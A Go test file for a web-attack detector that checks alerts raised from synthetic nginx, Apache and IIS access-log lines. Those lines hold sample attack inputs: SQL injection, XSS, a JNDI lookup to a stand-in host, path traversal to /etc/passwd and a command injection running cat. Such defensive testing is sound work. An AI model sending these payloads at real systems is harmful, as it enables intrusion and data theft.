package webattack

import (
	"testing"
	"time"

	"fengsui/analyze/alert"
	"fengsui/capture/event"
	"fengsui/capture/logs"
	"fengsui/capture/normalize"
	"fengsui/internal/chinatime"
)

func TestAccessLogs(t *testing.T) {
	packs, err := normalize.Compile(normalize.Builtin())
	check(t, err)
	reader, now := normalize.NewReader(normalize.NewPacks(packs)), time.Date(2026, 12, 7, 10, 0, 0, 0, time.UTC)
	const nginx, apache, when = "<190>Dec  7 10:13:06 web1 nginx: ", "<190>Dec  7 10:13:06 web1 httpd: ", "203.0.113.9 - - [07/Dec/2026:16:59:13 +0800] "
	const iis = "2026-12-07 08:59:13 10.0.0.5 GET /a.aspx "
	for line, want := range map[string]string{
		nginx + when +
			`"GET /a?id=1%27%20or%201=1-- HTTP/1.1" 200 5 "-" "curl/8"`: "web-sql-injection attempt",
		nginx + when + `"GET /a?q=\x22 onload=\x22alert(1) HTTP/1.1" 403 5 "-" "curl/8"`: "web-xss failed",
		nginx + when +
			`"GET / HTTP/1.1" 404 5 "-" "${jndi:ldap://evil.example/a}"`: "web-jndi-injection attempt",
		nginx + when + `"GET /a?id=1%27 HTTP/1.1" 200 5 "http://a.example/?q=1+or+1=1" "curl/8"`: "",
		apache + when +
			`"GET /a?f=../../../etc/passwd HTTP/1.1" 404 5 "-" "curl/8"`: "web-path-traversal failed",
		when +
			`"GET /a?h=1;cat%20/etc/hosts HTTP/1.1" 200 5`: "web-command-injection attempt",
		iis +
			"id=1;waitfor+delay+'0:0:5'-- 80 - 203.0.113.9 Mozilla/5.0+(Windows) - 200 0 0 15": "web-sql-injection attempt",
		iis + "- 80 - 203.0.113.9 Mozilla/5.0+(Windows+NT+10.0;+Win64;+x64) - 200 0 0 15": "",
	} {
		var h logs.Header
		var e event.Event
		h.Read([]byte(line), now, chinatime.Zone())
		e.Reset("", now)
		reader.Line([]byte(line), &h, normalize.Hints{Received: now}, &e)
		e.Sequence = 7
		got := ""
		New(nil).NewJudge(func(a *alert.Alert) {
			if got += a.Rule + " " + string(a.Outcome); a.Src.Addr().String() != "203.0.113.9" || len(a.Events) != 1 {
				t.Errorf("%s: %+v", line, a)
			}
		}).Event(&e)
		if got != want || e.Find(event.URLOriginal) == nil {
			t.Errorf("%s: got %q, want %q: %s", line, got, want, e.AppendJSON(nil))
		}
	}
}

func TestOwnTrafficIsNotJudgedTwice(t *testing.T) {
	n := 0
	judge := New(nil).NewJudge(func(*alert.Alert) { n++ })
	var e event.Event
	e.Reset(event.KindHTTP, time.Unix(1, 0))
	e.Str(event.URLOriginal, "/?id=1+or+1=1")
	if judge.Event(&e); n != 0 {
		t.Error("an event of our own packets raised an alert")
	}
	e.Str(event.Sender, "zeek1")
	if judge.Event(&e); n != 1 {
		t.Error("another sensor's event raised none")
	}
}
